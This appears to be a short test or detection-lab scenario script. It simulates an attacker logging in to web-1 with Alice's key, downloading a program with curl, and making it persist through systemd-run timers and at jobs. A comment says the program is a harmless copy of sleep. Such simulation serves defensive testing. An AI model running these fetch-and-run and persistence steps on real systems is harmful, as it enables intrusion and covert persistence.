# An attacker logs in to web-1 from client D with Alice's key, runs a downloaded program, and has
# systemd and atd start it again. The program is a copy of `sleep`.

login D alice@web-1 bash -e <<COMMANDS
curl -s -o collector http://$download_server/update
chmod +x collector
./collector 0
sudo install -D -t /opt/metrics collector
sudo systemd-run --quiet /opt/metrics/collector 1
sudo systemd-run --quiet --on-calendar=yearly /opt/metrics/collector 0
at now <<<'/opt/metrics/collector 0'
COMMANDS
